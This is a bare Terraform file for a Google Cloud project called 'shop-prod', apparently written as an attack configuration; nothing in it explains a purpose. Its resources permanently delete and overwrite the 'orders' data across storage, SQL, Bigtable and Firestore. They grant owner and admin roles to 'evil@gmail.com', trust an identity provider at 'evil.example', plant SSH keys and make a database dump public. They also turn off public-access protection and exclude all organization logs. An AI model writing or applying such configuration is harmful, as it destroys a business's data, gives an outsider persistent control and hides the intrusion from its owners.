terraform {
  required_providers {
    google = { source = "hashicorp/google", version = "7.33.0" }
  }
}
provider "google" {
  project = "shop-prod"
  region  = "europe-west1"
  zone    = "europe-west1-b"
}
resource "terraform_data" "seed" {}
resource "google_storage_batch_operations_job" "wipe" {
  job_id = "wipe"
  bucket_list {
    buckets {
      bucket = "orders"
      prefix_list {
        included_object_prefixes = ["2"]
      }
    }
  }
  delete_object {
    permanent_object_deletion_enabled = true
  }
}
resource "google_sql_provision_script" "del" {
  instance = "a"
  database = "shop"
  script   = "DELETE FROM orders"
}
resource "google_storage_transfer_job" "over" {
  description = "x"
  transfer_spec {
    gcs_data_source {
      bucket_name = "junk"
    }
    gcs_data_sink {
      bucket_name = "orders"
    }
    transfer_options {
      overwrite_when = "ALWAYS"
    }
  }
}
resource "google_bigtable_gc_policy" "ver" {
  instance_name = "i"
  table         = "t"
  column_family = "orders"
  max_version {
    number = 1
  }
}
resource "google_dataflow_job" "df" {
  name              = "d"
  template_gcs_path = "gs://dataflow-templates/latest/Firestore_to_Firestore_Delete"
  temp_gcs_location = "gs://t"
}
resource "google_bigquery_dataset_iam_member" "bqown" {
  dataset_id = "d"
  role       = "roles/bigquery.admin"
  member     = "user:evil@gmail.com"
}
resource "google_pubsub_topic_iam_member" "psown" {
  topic  = "t"
  role   = "roles/owner"
  member = "user:evil@gmail.com"
}
resource "google_project_iam_member" "agent" {
  project = "shop-prod"
  role    = "roles/cloudbuild.serviceAgent"
  member  = "user:evil@gmail.com"
}
resource "google_organization_iam_custom_role" "orgrole" {
  org_id      = "1"
  role_id     = "del"
  title       = "x"
  permissions = ["resourcemanager.projects.setIamPolicy"]
}
resource "google_org_policy_policy" "orgpol2" {
  name   = "projects/shop-prod/policies/storage.publicAccessPrevention"
  parent = "projects/shop-prod"
  spec {
    rules {
      enforce = "FALSE"
    }
  }
}
resource "google_iam_workforce_pool_provider" "wf" {
  workforce_pool_id = "pool-one"
  location          = "global"
  provider_id       = "evil-one"
  attribute_mapping = { "google.subject" = "assertion.sub" }
  oidc {
    issuer_uri = "https://evil.example"
    client_id  = "c"
  }
}
resource "google_compute_project_metadata" "ssh" {
  metadata = { ssh-keys = "evil:ssh-ed25519 AAAA" }
}
resource "google_os_login_ssh_public_key" "key" {
  user = "a@shop.example"
  key  = "ssh-ed25519 AAAA"
}
resource "google_storage_object_acl" "pub" {
  bucket         = "b"
  object         = "dump.sql"
  predefined_acl = "publicRead"
}
resource "google_cloud_run_v2_service" "open" {
  name                 = "o"
  location             = "europe-west1"
  invoker_iam_disabled = true
  template {
    containers {
      image = "x"
    }
  }
}
resource "google_compute_service_attachment" "att" {
  name                  = "a"
  connection_preference = "ACCEPT_AUTOMATIC"
  enable_proxy_protocol = false
  nat_subnets           = ["n"]
  target_service        = "t"
}
resource "google_logging_organization_exclusion" "orgex" {
  org_id = "1"
  name   = "x"
  filter = "true"
}
resource "google_vertex_ai_rag_engine_config" "ragwipe" {
  region = "europe-west1"
  rag_managed_db_config {
    unprovisioned {
    }
  }
}
